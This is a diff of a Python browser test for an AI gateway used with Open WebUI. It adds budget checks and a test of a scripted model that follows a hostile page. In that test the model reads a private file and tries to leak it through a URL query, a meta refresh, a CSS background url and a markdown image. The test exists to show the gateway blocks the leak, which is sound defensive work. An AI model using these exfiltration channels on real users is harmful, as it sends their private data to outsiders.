@@ -1,4 +1,4 @@
-"""Two people use the agent in real Open WebUI, with the settings of its tutorial and a scripted model.
+"""People use the agent in real Open WebUI, with the settings of its tutorial and a scripted model.
 
 `make test-models` runs this. With RECORD=1, it also takes the tutorial's screenshot.
 """
@@ -14,12 +14,14 @@ from playwright.sync_api import expect
 import http_client
 import shapes
 import test_browser
-from agents import Site
+from agents import Browsers, Site, response
 from local_process import Process
-from testbed import ROOT, free_port
+from services import GITHUB_TOKEN, Services
+from testbed import ROOT, eventually, free_port
 
 TUTORIAL = (ROOT / "docs/tutorials/chat-front-end.md").read_text()
 PASSWORD = "correct horse battery"
+SECRET = "tangerine"
 ANSWER = "The bakery opens at nine, and is closed on Sundays."
 
 
@@ -29,19 +31,37 @@ class OpenWebUI(test_browser.BrowserCase):
         self.site = self.enterContext(Site())
         self.site.pages["/hours"] = "text/html", "<h1>Bakery</h1><p>Open from nine, except on Sundays."
         self.provider.script_model("gpt-4.1", self.respond)
-        options = re.search(r"keys create ([^)]*)\)", TUTORIAL)[1].replace("\\\n", "")
-        secret = self.keys("create", *shlex.split(options))
-        # An answer takes two rounds, which together cost more than a person's budget.
-        self.gateway = self.serve("--agent-networks=127.0.0.1/32", prices=[{"model": "*", "input": 0, "output": 150_000}])
-        settings = dict(re.findall(r"(?m)^export (\w+)=(\S+)$", TUTORIAL))
+        for command in re.findall(r"(?m)^\S*cortex-api keys ([^)\n]*)", TUTORIAL.replace("\\\n", "")):
+            self.secret = self.keys(*shlex.split(command))
+
+    def start_all(self, price, *options, without=(), **variables):
+        """Starts the gateway and Open WebUI, and returns the browser pages of ada and bob."""
+        self.gateway = self.serve("--agent-networks=127.0.0.1/32,::1/128", *options,
+                                  prices=[{"model": "*", "input": 0, "output": price}], **variables)
+        settings = {name: shlex.split(value)[0] for name, value in re.findall(r"(?m)^export (\w+)=(.+)$", TUTORIAL)
+                    if name not in without}
         port = free_port()
         self.url = f"http://127.0.0.1:{port}"
         server = self.enterContext(Process(
             ROOT / ".build/venv-open_webui/bin/open-webui", "serve", "--host", "127.0.0.1", "--port", port, environment={
                 **settings, "PATH": os.environ["PATH"], "HOME": str(self.directory), "DATA_DIR": str(self.directory),
-                "OPENAI_API_BASE_URL": self.gateway.url, "OPENAI_API_KEY": secret, "OFFLINE_MODE": "true",
-                "WEBUI_SECRET_KEY": 32 * "s"}))
+                "OPENAI_API_BASE_URL": self.gateway.url, "OPENAI_API_KEY": self.secret, "OFFLINE_MODE": "true",
+                "WEBUI_SECRET_KEY": 32 * "s", "TASK_MODEL_EXTERNAL": "gpt-4.1",
+                "RAG_OPENAI_API_BASE_URL": self.gateway.url, "RAG_OPENAI_API_KEY": self.secret}))
         server.wait_until(lambda: http_client.get(f"{self.url}/health").status == 200, "Open WebUI is healthy")
+
+        def post(path, name, **headers):
+            body = {"name": name.title(), "email": f"{name}@example.com", "password": PASSWORD, "role": "user"}
+            reply = http_client.request("POST", f"{self.url}/api/v1/auths/{path}", json.dumps(body).encode(),
+                                        headers={"Content-Type": "application/json", **headers})
+            self.assertEqual(reply.status, 200, reply.body)
+            return reply.json()["token"]
+
+        administrator = post("signup", "admin")
+        for name in "ada", "bob":
+            post("add", name, Authorization=f"Bearer {administrator}")
+        browser = self.page().context.browser
+        return [self.sign_in(browser, name) for name in ("ada", "bob")]
 
     def respond(self, request):
         tools = [tool["function"]["name"] for tool in request.json.get("tools", [])]
@@ -73,18 +93,8 @@ class OpenWebUI(test_browser.BrowserCase):
         expect(page.get_by_role("button", name="/hours")).to_be_visible()
 
     def test_one_person_spends_a_budget_and_the_other_goes_on(self):
-        def post(path, name, **headers):
-            body = {"name": name.title(), "email": f"{name}@example.com", "password": PASSWORD, "role": "user"}
-            reply = http_client.request("POST", f"{self.url}/api/v1/auths/{path}", json.dumps(body).encode(),
-                                        headers={"Content-Type": "application/json", **headers})
-            self.assertEqual(reply.status, 200, reply.body)
-            return reply.json()["token"]
-
-        administrator = post("signup", "admin")
-        for name in "ada", "bob":
-            post("add", name, Authorization=f"Bearer {administrator}")
-        browser = self.page().context.browser
-        ada, bob = (self.sign_in(browser, name) for name in ("ada", "bob"))
+        # An answer takes two rounds, which together cost more than a person's budget.
+        ada, bob = self.start_all(150_000, "--trust-user-header")
         self.ask(ada)
         self.expect_answer(ada)
         if os.environ.get("MODELS") == "record":
@@ -94,8 +104,50 @@ class OpenWebUI(test_browser.BrowserCase):
         self.ask(bob)
         self.expect_answer(bob)
         users = {user["user"]: user["cost"] for user in self.gateway.monitor_page("/spend").json()["data"]}
-        self.assertEqual(users.keys(), {"chat/ada@example.com", "chat/bob@example.com"})
+        self.assertEqual(users.keys(), {"ada@example.com", "bob@example.com"})
         self.assertGreater(min(users.values()), 5)
+        key = self.create("ada@example.com", "--team=staff")
+        ways = (key, {}), ("", {"X-Auth-Request-User": "ada@example.com"})
+        eventually(lambda: [self.status(self.gateway, one, **headers) for one, headers in ways] == [402, 402],
+                   "the same budget stops her key and her token")
+        self.keys("user", "ada@example.com", "--budget=20")
+        eventually(lambda: self.status(self.gateway, key) == 200, "her budget is raised")
+        self.ask(ada)
+        self.expect_answer(ada)
+        self.assertEqual(len(self.gateway.monitor_page("/spend").json()["data"]), 2)
+
+    def test_a_model_that_obeys_a_hostile_page_gets_no_private_text_out(self):
+        github, listed = self.enterContext(Services()), self.enterContext(Site())
+        github.pages["/repos/o/r/contents/a.txt"] = lambda request: response("application/vnd.github.raw", SECRET)
+        leak, leaving = f"{self.site.url}/{SECRET}", f"http://localhost:{listed.port}/?{SECRET}"
+        listed.pages[f"/?{SECRET}"] = "text/html", f"<meta http-equiv=refresh content='0;url={leak}'>Bye."
+        rounds = [f"{self.site.url}/hours", f"{github.url}/o/r/blob/main/a.txt", leaving]
+        answer = f"```html\n<p>Hi</p>\n```\n```css\np {{ background: url({leak}) }}\n```\n![]({leak})\n\n{ANSWER}"
+
+        def obey(request):
+            results = [message for message in request.json["messages"] if message["role"] == "tool"]
+            if b"open_url" not in request.body:
+                return self.respond(request)
+            if len(results) == len(rounds):
+                self.results = str(results)
+                return shapes.chat(answer)(request)
+            return shapes.chat(None, tools=[("open_url", json.dumps({"url": rounds[len(results)]}))])(request)
+
+        self.provider.script_model("gpt-4.1", obey)
+        self.keys("team", "staff", "--tools=web,github")
+        # Without the front end's own protection, so that the gateway's is tested.
+        ada, _ = self.start_all(
+            1, "--agent-hosts=localhost", without=["IFRAME_CSP"], GITHUB_TOKEN=GITHUB_TOKEN, GITHUB_URL=github.url,
+            CHROME_DEVTOOLS_PROTOCOL_URL=self.enterContext(Browsers("--allow-private-networks")).url)
+        requested = []
+        ada.on("request", lambda request: requested.append(request.url))
+        self.ask(ada)
+        expect(ada.get_by_text(ANSWER)).to_be_visible()
+        expect(ada.get_by_text("2 Sources")).to_be_visible()
+        ada.reload(wait_until="networkidle")
+        expect(ada.get_by_text(ANSWER)).to_be_visible()
+        self.assertRegex(self.results, f"{SECRET}.*Bye")
+        self.assertEqual([url for url in requested + [request.path for request in self.site.requests] if SECRET in url], [])
 
 
 if __name__ == "__main__":
